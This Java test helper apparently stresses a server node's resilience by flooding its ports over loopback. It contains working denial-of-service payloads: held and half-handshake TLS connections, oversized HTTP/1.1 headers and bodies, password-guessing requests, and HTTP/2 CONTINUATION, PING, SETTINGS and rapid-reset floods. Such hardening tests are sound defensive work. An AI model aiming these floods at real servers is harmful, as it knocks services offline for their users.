package dev.covey.e2e.hostile;

import static org.awaitility.Awaitility.await;

import java.io.IOException;
import java.io.OutputStream;
import java.net.DatagramPacket;
import java.net.DatagramSocket;
import java.net.InetAddress;
import java.net.InetSocketAddress;
import java.net.Socket;
import java.nio.ByteBuffer;
import java.nio.charset.StandardCharsets;
import java.time.Duration;
import java.util.ArrayList;
import java.util.List;
import java.util.Set;
import java.util.concurrent.ConcurrentHashMap;
import java.util.concurrent.CountDownLatch;
import java.util.concurrent.TimeUnit;
import java.util.concurrent.atomic.AtomicInteger;
import java.util.function.IntFunction;
import java.util.stream.Collectors;
import java.util.stream.IntStream;
import javax.net.ssl.SSLContext;

/**
 * Attacks all ports of a node at once, from many loopback addresses. The attacks are paced, so that they cost the node
 * memory and places but cost the machine little processor time.
 */
final class FloodAttack implements AutoCloseable {

    private static final int DATA = 0;
    private static final int HEADERS = 1;
    private static final int RST_STREAM = 3;
    private static final int SETTINGS = 4;
    private static final int PING = 6;
    private static final int WINDOW_UPDATE = 8;
    private static final int CONTINUATION = 9;
    private static final int END_STREAM = 1;
    private static final int END_HEADERS = 4;

    /** GET https://a/, and a POST to /v1/session, in HPACK (RFC 7541). */
    private static final String GET = "\202\207\204\1\1a";

    private static final String POST = "\203\207\4\13/v1/session\1\1a";
    private static final String PREFACE = "PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS, 0, 0, "");

    /** The first TLS record of a ClientHello of 32,000 bytes. */
    private static final String HALF_HANDSHAKE = "\26\3\1\100\0\1\0\175\0" + "\3".repeat(16_380);

    /** Asks for the address of flood.test (RFC 1035, 4.1). */
    static final String DNS_QUESTION = "\0\1\0\0\0\1\0\0\0\0\0\0\5flood\4test\0\0\1\0\1";

    private final SSLContext tls = RawConnections.trustAll();
    private final CountDownLatch stop = new CountDownLatch(1);
    private final List<Thread> threads = new ArrayList<>();
    private final Set<Socket> sockets = ConcurrentHashMap.newKeySet();
    private final AtomicInteger connections = new AtomicInteger();
    private final int httpsPort;

    @FunctionalInterface
    private interface Attack {
        void run(InetAddress from) throws IOException;
    }

    FloodAttack(LoopbackNode node, int dnsPort) {
        httpsPort = node.port(3);
        for (int port : List.of(httpsPort, node.port(4), node.port(5), dnsPort)) {
            repeat(20, 50, from -> hold(connect(from, port), ""));
            repeat(20, 50, from -> hold(connect(from, port), HALF_HANDSHAKE));
            repeat(100, 1, from -> hold(connect(from, port), "garbage".repeat(100)));
        }
        repeat(100, 200, from -> askDns(from, dnsPort));
        attackHttp1();
        attackHttp2();
    }

    private void attackHttp1() {
        String get = "GET / HTTP/1.1\r\nHost: a\r\n";
        repeat(500, 20, from -> http1(from, get + "a:b\r\n".repeat(3000)));
        repeat(500, 20, from -> http1(from, get + "a:" + "b".repeat(15_000)));
        repeat(
                500,
                20,
                from -> http1(from, post("/v1/join", " ".repeat(250_000)).substring(0, 240_000)));
        repeat(1000, 1, from -> http1(from, post("/v1/join", "{}").repeat(100)));
        String subscription = "GET /sub/" + "A".repeat(24) + " HTTP/1.1\r\nHost: a\r\n\r\n";
        repeat(1000, 1, from -> http1(from, subscription.repeat(500)));
        String guess = post("/v1/session", "{\"name\":\"olga\",\"password\":\"guess\"}");
        repeat(500, 4, from -> http1(from, guess.repeat(5)));
    }

    private void attackHttp2() {
        endless(frame(HEADERS, END_STREAM, 1, GET), frame(CONTINUATION, 0, 1, ""));
        endless("", frame(PING, 0, 0, "12345678"));
        endless("", frame(SETTINGS, 0, 0, ""));
        endless("", frame(WINDOW_UPDATE, 0, 0, "\0\0\0\1"));
        String resets = streams(
                500, id -> frame(HEADERS, END_STREAM | END_HEADERS, id, GET) + frame(RST_STREAM, 0, id, "\0\0\0\10"));
        repeat(2000, 1, from -> hold(secure(from, "h2"), PREFACE + resets));
        // With a window of 0 the refusal of a bad path is never sent, and nobody reads the body.
        String unread = frame(SETTINGS, 0, 0, "\0\4\0\0\0\0")
                + frame(HEADERS, END_HEADERS, 1, "\203\207\4\4/%zz\1\1a")
                + frame(DATA, 0, 1, " ").repeat(60_000);
        repeat(700, 50, from -> hold(secure(from, "h2"), PREFACE + unread));
        String withoutBodies = streams(64, id -> frame(HEADERS, END_HEADERS, id, POST));
        repeat(500, 20, from -> hold(secure(from, "h2"), PREFACE + withoutBodies));
    }

    /** Sends one frame again and again, as fast as the node takes it. */
    private void endless(String first, String frame) {
        byte[] frames = RawConnections.bytes(frame.repeat(1000));
        repeat(2000, 1, from -> {
            Socket socket = secure(from, "h2");
            hold(socket, PREFACE + first);
            while (stop.getCount() > 0) {
                socket.getOutputStream().write(frames);
            }
        });
    }

    static String post(String path, String json) {
        return "POST %s HTTP/1.1\r\nHost: a\r\nContent-Type: application/json\r\n".formatted(path)
                + "Content-Length: %d\r\n\r\n%s".formatted(json.length(), json);
    }

    private static String streams(int count, IntFunction<String> frames) {
        return IntStream.range(0, count).map(i -> 2 * i + 1).mapToObj(frames).collect(Collectors.joining());
    }

    private static String frame(int type, int flags, int stream, String payload) {
        ByteBuffer header = ByteBuffer.allocate(9);
        header.putInt((payload.length() << 8) | type).put((byte) flags).putInt(stream);
        return new String(header.array(), StandardCharsets.ISO_8859_1) + payload;
    }

    private static void askDns(InetAddress from, int port) throws IOException {
        byte[] question = RawConnections.bytes(DNS_QUESTION);
        try (DatagramSocket socket = new DatagramSocket(0, from)) {
            socket.connect(InetAddress.getLoopbackAddress(), port);
            for (int i = 0; i < 30; i++) {
                socket.send(new DatagramPacket(question, question.length - i % 2));
            }
        }
    }

    private void http1(InetAddress from, String text) throws IOException {
        hold(secure(from, "http/1.1"), text);
    }

    private Socket secure(InetAddress from, String protocol) throws IOException {
        return RawConnections.tls(tls, connect(from, httpsPort), protocol);
    }

    private Socket connect(InetAddress from, int port) throws IOException {
        Socket socket = new Socket();
        sockets.add(socket);
        socket.bind(new InetSocketAddress(from, 0));
        socket.connect(new InetSocketAddress(InetAddress.getLoopbackAddress(), port), 5000);
        connections.incrementAndGet();
        return socket;
    }

    /** Sends text, and keeps the connection until the node closes it. */
    private static void hold(Socket socket, String text) throws IOException {
        Thread.startVirtualThread(() -> {
            try (socket) {
                socket.getInputStream().transferTo(OutputStream.nullOutputStream());
            } catch (IOException e) {
                // The node has reset the connection.
            }
        });
        socket.getOutputStream().write(RawConnections.bytes(text));
    }

    /** Repeats an attack from some addresses that no other attack uses. */
    private void repeat(int pauseMillis, int addresses, Attack attack) {
        String prefix = "127.1." + threads.size() + ".";
        threads.add(Thread.startVirtualThread(() -> {
            for (int i = 0; !stoppedWithin(pauseMillis); i++) {
                attempt(attack, InetAddress.ofLiteral(prefix + (1 + i % addresses)));
            }
        }));
    }

    private static void attempt(Attack attack, InetAddress from) {
        try {
            attack.run(from);
        } catch (IOException e) {
            // The node has closed the connection, and the attacker comes again.
        }
    }

    private boolean stoppedWithin(int millis) {
        try {
            return stop.await(millis, TimeUnit.MILLISECONDS);
        } catch (InterruptedException e) {
            return true;
        }
    }

    /** Returns how many connections the attackers have made. */
    int connections() {
        return connections.get();
    }

    @Override
    public void close() throws IOException {
        stop.countDown();
        threads.forEach(Thread::interrupt);
        await().atMost(Duration.ofMinutes(1)).until(() -> threads.stream().noneMatch(Thread::isAlive));
        for (Socket socket : sockets) {
            socket.close();
        }
    }
}
